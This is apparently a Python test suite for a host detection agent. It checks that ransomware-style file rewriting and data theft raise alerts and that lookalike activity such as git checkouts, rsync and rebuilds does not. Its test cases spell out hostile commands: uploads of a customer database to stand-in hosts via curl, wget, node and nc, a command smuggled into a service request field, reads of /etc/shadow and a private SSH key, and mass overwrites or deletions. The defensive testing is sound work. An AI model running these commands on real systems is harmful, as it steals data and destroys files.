"""Checks that ransomware and data theft notify, whichever tools they use, and lookalikes don't.

Each case starts in a directory with 500 older files, and a 2 MB database at ../customers.db.
"""

import signal
import sys
import time
from dataclasses import dataclass

from host import ADDRESS, LAUNCHER, RuleSet, boot, is_detection, must_run, notifies
from workloads import IMAGES, NESTING_OPTIONS

REPLACED = "Many files replaced"
REWRITTEN = "Many files rewritten by unexpected program"
SERVICE_UPLOAD = "Data uploaded by a network service's command"

DATA = "/srv/data"
DATABASE = f"{DATA}/customers.db"
SERVER = "203.0.113.80"
SERVICE_PORT = 5000
POLL_SECONDS = 4

SET_UP = f"""
    mkdir {DATA}; head -c 2M /dev/urandom >{DATABASE}
    cp /mnt/dev/detection/malware/lock.py /root
    gcc -o /srv/steal /mnt/dev/detection/malware/steal.c
    git config --system user.name Developer; git config --system user.email dev@example.org
    . /mnt/dev/detection/services/deploy.sh
    install_services reports
    start_on_host reports {SERVICE_PORT} python3 /opt/services/reports.py
    systemd-run socat TCP-LISTEN:3128,bind=127.0.0.1,fork TCP:{SERVER}:80
    ssh-keygen -q -t ed25519 -N '' -f /root/.ssh/id_ed25519
    cat /root/.ssh/id_ed25519.pub >>/root/.ssh/authorized_keys
"""
REPOSITORY = """git init -q -b main; git add .; git commit -qm old; git checkout -qb next
    for n in {1..500}; do case $((n % 3)) in
        0) echo changed >$n.txt;; 1) git mv $n.txt $n.md;; 2) echo new >$n-new.txt;; esac; done
    git add .; git commit -qm new; git checkout -q main"""
MIRROR = """cp -r . ../mirror; cd ../mirror
    for n in {1..250}; do echo changed >$n.txt; mv $((n + 250)).txt $n-moved.txt; done"""
PROJECT = """for n in {1..120}; do echo "int f$n(void) { return 0; }" >$n.c; done
    make -s {1..120}.o CFLAGS=-MD; sleep 1; touch *.c"""


@dataclass
class Case:
    # The rule that must notify, or None if nothing may.
    rule: str | None
    script: str
    runner: str = "login"
    prepare: str = ":"
    notice: str | None = None


CASES = {
    "copy-and-delete": Case(REPLACED, "python3 /root/lock.py"),
    "shell-loop": Case(REPLACED, "for f in *; do rev $f >$RANDOM$RANDOM; rm $f; done", "unit"),
    "two-passes": Case(REPLACED, "gzip --keep *.txt; find -name '*.txt' -delete"),
    "random-names": Case(
        REWRITTEN,
        """php -r '$old = glob("*"); foreach ($old as $f) copy($f, md5($f)); """
        """array_map("unlink", $old);'""",
    ),
    "in-place": Case(REWRITTEN, "/srv/steal overwrite *"),
    "rename-over": Case(REWRITTEN, "/srv/steal swap *"),
    "inline": Case(REWRITTEN, """perl -e 'truncate $_, 0 for glob "*"'"""),
    "injected": Case(REWRITTEN, "sed -i s/^/locked/ *", "service"),
    "curl": Case(SERVICE_UPLOAD, f"curl -sT {DATABASE} http://drop.example.com/", "service"),
    "proxy": Case(
        SERVICE_UPLOAD,
        f"http_proxy=127.0.0.1:3128 wget -qO- --post-file={DATABASE} http://drop.example.com/",
        "service",
    ),
    "node": Case(
        SERVICE_UPLOAD,
        f"""node -e 'fetch("http://{SERVER}", {{method: "POST", """
        f"""body: fs.readFileSync("{DATABASE}")}})'""",
        "service",
    ),
    "chunks": Case(
        SERVICE_UPLOAD,
        f"""split -b 100k {DATABASE} --filter='{{ printf "POST / HTTP/1.0\\r\\n"""
        f"""Content-Length: 102400\\r\\n\\r\\n"; cat; }} | nc -N {SERVER} 80'""",
        "service",
    ),
    "left-open": Case(SERVICE_UPLOAD, f"/srv/steal send {SERVER} {DATABASE}", "service"),
    "git-checkout": Case(None, "git checkout -q next && git checkout -q main", prepare=REPOSITORY),
    "rsync": Case(None, "rsync -a --delete ../mirror/ .", prepare=MIRROR),
    "rebuild": Case(None, "make -sj2 {1..120}.o CFLAGS=-MD", prepare=PROJECT),
    "own-files": Case(None, "cp -r . ../copy; cd ../copy; gzip *; python3 /root/lock.py"),
    "cleanup": Case(None, "rm *", notice="Many files removed or rewritten"),
    "upload-by-hand": Case(
        None,
        f"curl -sT {DATABASE} http://backup.example.com/",
        notice="Data uploaded from a session",
    ),
    "after-a-warning": Case(
        "Data uploaded after an alert",
        f"cat /etc/shadow >/dev/null; curl -sT {DATABASE} http://drop.example.com/",
    ),
    "stolen-key": Case(
        "SSH connection after a private key was read",
        f"install -m 600 /dev/stdin k < <(cat /root/.ssh/id_ed25519); "
        f"ssh -i k -o StrictHostKeyChecking=no {ADDRESS} true",
    ),
}


def run(host, name, case):
    script = f"cd {DATA}/{name} && {case.script}"
    if case.runner == "service":
        body = f"invoice.txt; {script}; echo status=$?"
        curl = ["curl", "-sS", "--data-raw", body, f"http://{ADDRESS}:{SERVICE_PORT}/"]
        output = must_run(LAUNCHER, host.directory, "gateway", *curl)
        succeeded = "status=0" in output
    else:
        host.write(f"/srv/{name}.sh", script)
        result = host.run_over_ssh(
            f"systemd-run --wait bash /srv/{name}.sh" if case.runner == "unit" else script
        )
        output, succeeded = result.stdout, result.returncode == 0
    if not succeeded:
        raise RuntimeError(f"{name} failed: {output}")


def main():
    # Exit cleanly on SIGTERM. The signal's default action would leave the host running.
    signal.signal(signal.SIGTERM, lambda *_: sys.exit("terminated"))
    failures = 0
    with boot("detection", IMAGES / "detection/var/cache/mirror", NESTING_OPTIONS) as host:
        host.must_run(SET_UP)
        for name, case in CASES.items():
            host.must_run(f"""mkdir {DATA}/{name}; cd {DATA}/{name}
                for n in {{1..500}}; do echo record $n >$n.txt; done; ({case.prepare})
                [ {case.runner} != service ] || chown -R reports .""")

            # A new agent has no alerts from the same origin yet.
            host.start_agents([RuleSet("built-in", True)])
            run(host, name, case)
            time.sleep(POLL_SECONDS if name == "left-open" else 0.5)
            alerts = list(filter(is_detection, host.stop_agents()["built-in"]))
            host.must_run("rm -f /run/agent-0/alerts")

            rules = {alert["rule"] for alert in alerts if notifies(alert)}
            passed = case.rule in rules if case.rule else not rules
            passed &= case.notice in {None, *(alert["rule"] for alert in alerts)}
            failures += not passed
            print(
                f"{name}: {'passed' if passed else 'FAILED'}", sorted({a["rule"] for a in alerts})
            )
    if failures:
        sys.exit(f"{failures} of {len(CASES)} cases failed")


main()
